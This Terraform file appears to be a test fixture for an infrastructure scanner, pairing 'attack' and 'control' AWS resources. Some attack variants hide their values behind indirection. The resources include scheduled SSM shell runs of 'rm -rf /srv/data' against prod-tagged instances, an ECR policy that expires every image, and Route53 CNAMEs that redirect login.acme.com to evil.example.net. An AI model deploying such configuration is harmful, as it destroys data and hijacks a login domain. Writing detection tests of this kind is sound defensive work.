terraform {
  required_providers {
    aws = { source = "hashicorp/aws", version = "5.100.0" }
  }
}
provider "aws" {
  region = "eu-west-1"
  skip_credentials_validation = true
  skip_requesting_account_id = true
}
provider "aws" {
  alias = "north"
  region = "eu-north-1"
  skip_credentials_validation = true
  skip_requesting_account_id = true
}
resource "aws_ecr_repository" "decoy" {
  provider = aws.north
  name = "app"
}
resource "aws_ecr_lifecycle_policy" "attack" {
  repository = aws_ecr_repository.decoy.name
  policy = jsonencode({ rules = [{ rulePriority = 1, selection = { tagStatus = "any", countType = "sinceImagePushed", countUnit = "days", countNumber = 1 }, action = { type = "expire" } }] })
}
resource "aws_ecr_lifecycle_policy" "control" {
  repository = "app"
  policy = jsonencode({ rules = [{ rulePriority = 1, selection = { tagStatus = "any", countType = "sinceImagePushed", countUnit = "days", countNumber = 1 }, action = { type = "expire" } }] })
}
resource "terraform_data" "doc" { input = "arn:aws:ssm:eu-west-1::document/AWS-RunShellScript" }
resource "aws_cloudwatch_event_target" "attack" {
  rule = "nightly"
  arn = terraform_data.doc.output
  role_arn = "arn:aws:iam::111122223333:role/events"
  input = jsonencode({ commands = ["rm -rf /srv/data"] })
  run_command_targets {
    key = "tag:Env"
    values = ["prod"]
  }
}
resource "aws_cloudwatch_event_target" "control" {
  rule = "nightly"
  arn = "arn:aws:ssm:eu-west-1::document/AWS-RunShellScript"
  role_arn = "arn:aws:iam::111122223333:role/events"
  input = jsonencode({ commands = ["rm -rf /srv/data"] })
  run_command_targets {
    key = "tag:Env"
    values = ["prod"]
  }
}
resource "terraform_data" "n" { input = "login.acme.com" }
locals { n = terraform_data.n.output }
resource "aws_acm_certificate" "c" {
  domain_name = "x.acme.com"
  validation_method = "DNS"
}
resource "aws_route53_record" "attack" {
  zone_id = "Z123"
  name = local.n
  type = "CNAME"
  ttl = 60
  records = ["evil.example.net"]
  allow_overwrite = true
}
resource "aws_route53_record" "control" {
  zone_id = "Z123"
  name = terraform_data.n.output
  type = "CNAME"
  ttl = 60
  records = ["evil.example.net"]
  allow_overwrite = true
}
